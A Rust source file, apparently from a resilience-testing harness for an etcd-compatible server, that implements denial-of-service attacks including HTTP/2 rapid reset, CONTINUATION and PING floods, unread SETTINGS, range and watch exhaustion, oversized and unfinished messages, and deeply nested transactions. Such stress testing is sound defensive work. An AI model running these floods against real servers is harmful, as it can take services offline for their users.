//! The attacks. Each is a loop over its own connections that runs until the attack ends. The server's reaction (an
//! error, a closed connection, nothing) shows in the number of attempts per second.

use std::io::Write;
use std::net::TcpStream;

use bytes::Bytes;
use kvorum_api::etcdserverpb::request_op::Request;
use kvorum_api::etcdserverpb::watch_request::RequestUnion;
use kvorum_api::etcdserverpb::{
    PutRequest, RangeRequest, RequestOp, TxnRequest, WatchCancelRequest, WatchCreateRequest, WatchRequest,
};

use super::assault::{Assault, PAUSE};
use super::frames::{
    CONTINUATION, DATA, END_HEADERS, END_STREAM, HEADERS, LATER_CALL, PING, RST_STREAM, SETTINGS, Wire, first_call,
    frame,
};
use super::{NAME, handshakes, logins};
use crate::requests::{self, PUT, RANGE, TXN, WATCH};
use crate::wire;

/// The most connections that one attacker holds open.
const CONNECTIONS_MAX: usize = 2_000;
/// The most connections with calls whose replies are not read, and the calls on each.
const UNREAD_CONNECTIONS_MAX: usize = 100;
const UNREAD_CALLS: u32 = 200;
const WINDOW_DEFAULT: u32 = 65_535;
const WINDOW_MAX: u32 = (1 << 31) - 1;
/// The largest HTTP/2 frame that every peer accepts.
const FRAME_BYTES: usize = 16_384;

pub struct Attack {
    /// The name for `--only`.
    pub name: &'static str,
    pub needs: Needs,
    pub run: fn(&Assault),
}

/// What the server needs besides keys.
#[derive(Clone, Copy, Debug, PartialEq, Eq)]
pub enum Needs {
    Nothing,
    /// Authentication; the well-behaved client has a token.
    Users,
    /// A second client port with TLS, which the well-behaved client does not use.
    Tls,
}

pub const ATTACKS: &[Attack] = &[
    plain("none", |_| {}),
    plain("idle", idle),
    plain("silent", silent),
    plain("rapid-reset", rapid_reset),
    plain("continuation", continuation),
    plain("pings", pings),
    plain("settings-unread", settings_unread),
    plain("ranges-unread", ranges_unread),
    plain("watches-unread", watches_unread),
    plain("watch-create", watch_create),
    plain("watch-cancel", watch_cancel),
    plain("oversized", oversized),
    plain("unfinished", unfinished),
    plain("nested", nested),
    Attack { name: "logins", needs: Needs::Users, run: logins::flood },
    Attack { name: "handshakes-dropped", needs: Needs::Tls, run: handshakes::dropped },
    Attack { name: "handshakes", needs: Needs::Tls, run: handshakes::whole },
];

const fn plain(name: &'static str, run: fn(&Assault)) -> Attack {
    Attack { name, needs: Needs::Nothing, run }
}

pub fn find_attack(name: &str) -> Result<&'static Attack, String> {
    ATTACKS.iter().find(|attack| attack.name == name).ok_or_else(|| format!("there is no attack {name}"))
}

/// The stream of call number `number` on a connection, and its HEADERS frame.
fn head(path: &str, number: u32) -> (u32, Vec<u8>) {
    let stream = 2 * number + 1;
    let first = first_call(path);
    (stream, frame(HEADERS, END_HEADERS, stream, if number == 0 { &first } else { LATER_CALL }))
}

/// A complete call with a small message.
fn call(path: &str, number: u32, body: &[u8]) -> Vec<u8> {
    let (stream, mut bytes) = head(path, number);
    bytes.extend(frame(DATA, END_STREAM, stream, body));
    bytes
}

/// Connections that complete the HTTP/2 handshake and then stay idle.
fn idle(assault: &Assault) {
    let mut held = Vec::new();
    while assault.is_running() && held.len() < CONNECTIONS_MAX {
        if let Ok(wire) = Wire::connect(assault.address, WINDOW_DEFAULT) {
            held.push(wire);
            assault.count(1);
        }
    }
    assault.hold();
}

/// Connections that never complete the HTTP/2 handshake.
fn silent(assault: &Assault) {
    let mut held = Vec::new();
    while assault.is_running() {
        if let Ok(mut stream) = TcpStream::connect(assault.address) {
            drop(stream.write_all(b"PRI * HTTP"));
            held.push(stream);
            assault.count(1);
        }
        if held.len() > CONNECTIONS_MAX {
            held.remove(0);
        }
        std::thread::sleep(PAUSE);
    }
}

fn rapid_reset(assault: &Assault) {
    const CALLS: u32 = 100;
    const CANCEL: u32 = 8;
    let body = requests::read_body(requests::key(NAME, 7));
    assault.rounds(WINDOW_DEFAULT, |wire, round| {
        let mut bytes = Vec::new();
        for number in round * CALLS..(round + 1) * CALLS {
            bytes.extend(call(RANGE, number, &body));
            bytes.extend(frame(RST_STREAM, 0, 2 * number + 1, &CANCEL.to_be_bytes()));
        }
        wire.send(&bytes)?;
        wire.drain()?;
        Ok(CALLS.into())
    });
}

fn continuation(assault: &Assault) {
    // A header field of 1,000 bytes that does not enter the server's table.
    let mut field = vec![0x10, 1, b'x', 127, 0xe9, 0x06];
    field.resize(field.len() + 1_000, b'v');
    let some = frame(CONTINUATION, 0, 1, &field).repeat(100);
    assault.rounds(WINDOW_DEFAULT, |wire, round| {
        if round == 0 {
            wire.send(&frame(HEADERS, 0, 1, &first_call(RANGE)))?;
        }
        wire.send(&some)?;
        wire.drain()?;
        Ok(100)
    });
}

fn pings(assault: &Assault) {
    let some = frame(PING, 0, 0, &[7; 8]).repeat(1_000);
    assault.rounds(WINDOW_DEFAULT, |wire, _| {
        wire.send(&some)?;
        wire.drain()?;
        Ok(1_000)
    });
}

/// Each SETTINGS frame must be acknowledged, and the acknowledgements are not read.
fn settings_unread(assault: &Assault) {
    let some = frame(SETTINGS, 0, 0, &[0, 4, 0, 1, 0, 0]).repeat(1_000);
    let mut held = Vec::new();
    while assault.is_running() {
        let Ok(mut wire) = Wire::connect(assault.address, WINDOW_DEFAULT) else { continue };
        while assault.is_running() && wire.send(&some).is_ok() {
            assault.count(1_000);
            std::thread::sleep(PAUSE);
        }
        held.push(wire);
    }
}

/// Hundreds of large ranges on each connection; the replies are not read.
fn ranges_unread(assault: &Assault) {
    let range = RangeRequest { key: NAME.into(), range_end: format!("{NAME}~").into(), ..Default::default() };
    // Sorted by value: the server must assemble the whole reply before it can send it.
    let sorted = RangeRequest { sort_order: 1, sort_target: 4, ..range.clone() };
    let bodies = [wire::frame(&range), wire::frame(&sorted)];
    hold_calls(assault, RANGE, |number| bodies[number as usize % 2].clone());
}

/// Watches of all keys from the first revision on; the events are not read.
fn watches_unread(assault: &Assault) {
    let request = WatchCreateRequest {
        key: NAME.into(),
        range_end: format!("{NAME}~").into(),
        start_revision: 1,
        ..Default::default()
    };
    let request = wire::frame(&WatchRequest { request_union: Some(RequestUnion::CreateRequest(request)) });
    hold_calls(assault, WATCH, |_| request.clone());
}

/// Opens calls on one connection after the other, and reads nothing.
fn hold_calls(assault: &Assault, path: &str, body: impl Fn(u32) -> Bytes) {
    let mut held = Vec::new();
    while assault.is_running() && held.len() < UNREAD_CONNECTIONS_MAX {
        let Ok(mut wire) = Wire::connect(assault.address, WINDOW_MAX) else { continue };
        for number in 0..UNREAD_CALLS {
            let (stream, mut bytes) = head(path, number);
            bytes.extend(frame(DATA, if path == RANGE { END_STREAM } else { 0 }, stream, &body(number)));
            if !assault.is_running() || wire.send(&bytes).is_err() {
                break;
            }
            assault.count(1);
        }
        held.push(wire);
        std::thread::sleep(PAUSE);
    }
    assault.hold();
}

/// A watch of a key that never changes.
fn watch_one_key(watch_id: i64) -> Bytes {
    let request = WatchCreateRequest { key: "nobody's".into(), watch_id, ..Default::default() };
    wire::frame(&WatchRequest { request_union: Some(RequestUnion::CreateRequest(request)) })
}

fn watch_create(assault: &Assault) {
    const WATCHES: usize = 300;
    flood_watch(assault, &watch_one_key(0).repeat(WATCHES), WATCHES as u64);
}

fn watch_cancel(assault: &Assault) {
    const TIMES: usize = 150;
    let cancel = WatchRequest { request_union: Some(RequestUnion::CancelRequest(WatchCancelRequest { watch_id: 7 })) };
    let cancel = wire::frame(&cancel);
    flood_watch(assault, &[watch_one_key(7), cancel.clone(), cancel].concat().repeat(TIMES), 3 * TIMES as u64);
}

/// Repeats the same requests on one watch stream.
fn flood_watch(assault: &Assault, some: &[u8], count: u64) {
    assault.rounds(WINDOW_MAX, |wire, round| {
        if round == 0 {
            wire.send(&head(WATCH, 0).1)?;
        }
        wire.send(&frame(DATA, 0, 1, some))?;
        wire.drain()?;
        Ok(count)
    });
}

/// Messages that announce a length above the server's limit.
fn oversized(assault: &Assault) {
    const CALLS: u32 = 20;
    let mut body = vec![0, 0x7f, 0xff, 0xff, 0xff];
    body.resize(FRAME_BYTES, 7);
    assault.rounds(WINDOW_DEFAULT, |wire, round| {
        for number in round * CALLS..(round + 1) * CALLS {
            wire.send(&call(PUT, number, &body))?;
        }
        wire.drain()?;
        Ok(CALLS.into())
    });
}

/// Messages that announce a megabyte, of which only the first 32 KB are sent.
fn unfinished(assault: &Assault) {
    let mut begun = vec![0, 0, 16, 0, 0];
    begun.resize(FRAME_BYTES, 7);
    let more = [7; FRAME_BYTES];
    assault.rounds(WINDOW_DEFAULT, |wire, number| {
        let (stream, mut bytes) = head(PUT, number);
        bytes.extend(frame(DATA, 0, stream, &begun));
        bytes.extend(frame(DATA, 0, stream, &more));
        wire.send(&bytes)?;
        wire.drain()?;
        Ok(1)
    });
}

/// Transactions nested as deeply as allowed, and more deeply.
fn nested(assault: &Assault) {
    const CALLS: u32 = 10;
    let deep = |levels: usize| {
        let put = PutRequest { key: "deep".into(), value: "1".into(), ..Default::default() };
        let mut operation = RequestOp { request: Some(Request::RequestPut(put)) };
        for _ in 0..levels {
            let txn = TxnRequest { success: vec![operation], ..Default::default() };
            operation = RequestOp { request: Some(Request::RequestTxn(txn)) };
        }
        wire::frame(&TxnRequest { success: vec![operation], ..Default::default() })
    };
    let bodies = [deep(20), deep(100), deep(400)];
    assault.rounds(WINDOW_DEFAULT, |wire, round| {
        for number in round * CALLS..(round + 1) * CALLS {
            wire.send(&call(TXN, number, &bodies[number as usize % bodies.len()]))?;
        }
        wire.drain()?;
        Ok(CALLS.into())
    });
}
